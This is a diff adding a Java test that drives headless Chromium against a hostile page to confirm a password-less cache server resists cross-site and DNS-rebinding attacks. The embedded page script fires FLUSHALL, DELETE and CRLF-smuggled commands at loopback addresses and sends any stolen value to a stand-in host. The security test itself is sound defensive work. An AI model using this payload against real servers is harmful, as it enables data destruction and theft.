@@ -1,0 +1,161 @@
+package io.hydrion.server.http;
+
+import static java.nio.charset.StandardCharsets.UTF_8;
+import static org.assertj.core.api.Assertions.assertThat;
+import static org.junit.jupiter.api.Assumptions.assumeTrue;
+
+import com.sun.net.httpserver.HttpServer;
+import io.hydrion.TestServers;
+import java.io.File;
+import java.net.InetAddress;
+import java.net.InetSocketAddress;
+import java.nio.file.Files;
+import java.nio.file.Path;
+import java.util.ArrayList;
+import java.util.List;
+import java.util.concurrent.CompletableFuture;
+import java.util.concurrent.TimeUnit;
+import java.util.stream.Stream;
+import org.junit.jupiter.api.Tag;
+import org.junit.jupiter.api.Test;
+import org.junit.jupiter.api.Timeout;
+import org.junit.jupiter.api.io.TempDir;
+
+/** A hostile page in a real browser attacks a server that has no password. */
+@Tag("long")
+@Timeout(120)
+class ChromiumTest {
+  /** To the browser this is an address in the user's network, which gets no Sec-Fetch-Site. */
+  private static final String NEIGHBOUR = "192.0.2.1";
+
+  private static final String ATTACK =
+      """
+      <!doctype html><meta name="referrer" content="no-referrer"><body><script>
+      const load = (tag, src) => new Promise(done => {
+        document.body.append(Object.assign(document.createElement(tag), {src, onload: done, onerror: done}));
+      });
+      const send = (url, options) => fetch(url, {mode: 'no-cors', ...options}).catch(() => {});
+      const submit = action => new Promise(done => {
+        const frame = Object.assign(document.createElement('iframe'), {name: action});
+        const form = Object.assign(document.createElement('form'), {action, method: 'post', target: action});
+        document.body.append(frame, form);
+        frame.onload = done;
+        form.submit();
+      });
+      (async () => {
+        for (const host of ['localhost', '127.0.0.1', '0.0.0.0', '[::ffff:127.0.0.1]', 'NEIGHBOUR', 'attacker.test']) {
+          const base = `http://${host}:HTTP_PORT`;
+          await Promise.all([
+            load('img', base + '/flushall'),
+            load('iframe', base + '/flushall?_token=any'),
+            load('script', base + '/cache/script'),
+            send(base + '/flushall', {method: 'HEAD'}),
+            send(base + '/dbsize', {headers: {'user-agent': 'curl'}}),
+            send(base, {method: 'POST', body: '["FLUSHALL"]'}),
+            send(base + '/cache/script', {method: 'DELETE', mode: 'cors'}),
+            submit(base + '/flushall')]);
+        }
+        await send('http://127.0.0.1:RESP_PORT', {method: 'POST', body: '\\r\\nFLUSHALL\\r\\n'});
+        location = 'http://friend.test:' + location.port + '/friend?' + (window.stolen ?? 'nothing');
+      })();
+      </script>
+      """;
+
+  /**
+   * A page that may read responses, as one may whose name has been rebound to the server. Its last
+   * request shows that the browser does reach the server.
+   */
+  private static final String READER =
+      """
+      <!doctype html><script>
+      const read = async (host, headers) =>
+        (await fetch(`http://${host}:HTTP_PORT/strlen/script`, {headers})).status;
+      Promise.all([read('attacker.test'), read('attacker.test', {authorization: 'Bearer any'}), read('NEIGHBOUR')])
+        .catch(String)
+        .then(statuses => fetch('/report', {method: 'POST', body: location.search + ' ' + statuses}));
+      </script>
+      """;
+
+  @TempDir Path directory;
+
+  @Test
+  void hostilePage_neitherWritesNorReads() throws Exception {
+    assumeTrue(
+        Stream.of(System.getenv("PATH").split(File.pathSeparator))
+            .anyMatch(folder -> Files.isExecutable(Path.of(folder, "chromium"))),
+        "needs chromium");
+    HttpServer site =
+        HttpServer.create(new InetSocketAddress(InetAddress.getLoopbackAddress(), 0), 0);
+    int sitePort = site.getAddress().getPort();
+    try (HttpServerFixture http = new HttpServerFixture("protected-mode", "no")) {
+      TestServers.settings(http.server).set("http-cors-origin", "http://friend.test:" + sitePort);
+      http.server.client().call("CACHE.SET", "script", "stolen = 'secret'", "text/javascript");
+      CompletableFuture<String> report = new CompletableFuture<>();
+      serve(site, "/", ATTACK, http);
+      serve(site, "/friend", READER, http);
+      site.createContext(
+          "/report",
+          call -> report.complete(new String(call.getRequestBody().readAllBytes(), UTF_8)));
+      site.start();
+
+      String result = browse("http://attacker.test:" + sitePort + "/", report);
+
+      assertThat(http.get("/info/commandstats"))
+          .contains("cmdstat_strlen:calls=1,")
+          .doesNotContain("flushall", "dbsize", "cache.get", "cmdstat_del");
+      assertThat(result).isEqualTo("?nothing 403,403,200");
+    } finally {
+      site.stop(0);
+    }
+  }
+
+  private static void serve(HttpServer site, String path, String page, HttpServerFixture target) {
+    byte[] bytes =
+        page.replace("HTTP_PORT", "" + target.server.httpPort())
+            .replace("RESP_PORT", "" + target.server.port())
+            .replace("NEIGHBOUR", NEIGHBOUR)
+            .getBytes(UTF_8);
+    site.createContext(
+        path,
+        call -> {
+          call.getResponseHeaders().set("content-type", "text/html");
+          call.sendResponseHeaders(200, bytes.length);
+          call.getResponseBody().write(bytes);
+          call.close();
+        });
+  }
+
+  /** Shows a page until it has reported. Every host is this machine, as after DNS rebinding. */
+  private String browse(String url, CompletableFuture<String> report) throws Exception {
+    List<String> command =
+        new ArrayList<>(
+            List.of(
+                "chromium",
+                "--headless",
+                "--disable-gpu",
+                "--disable-quic",
+                "--no-first-run",
+                "--no-proxy-server",
+                "--disable-background-networking",
+                "--disable-component-update",
+                "--disable-sync",
+                "--host-resolver-rules=MAP * 127.0.0.1",
+                "--user-data-dir=" + directory.resolve("profile")));
+    if (System.getProperty("user.name").equals("root")) {
+      command.add("--no-sandbox"); // it does not start otherwise
+    }
+    command.add(url);
+    Process browser =
+        new ProcessBuilder(command)
+            .redirectErrorStream(true)
+            .redirectOutput(directory.resolve("log").toFile())
+            .start();
+    try {
+      return report.get(90, TimeUnit.SECONDS);
+    } finally {
+      List<ProcessHandle> children = browser.descendants().toList();
+      children.forEach(ProcessHandle::destroyForcibly);
+      browser.destroyForcibly().waitFor();
+    }
+  }
+}
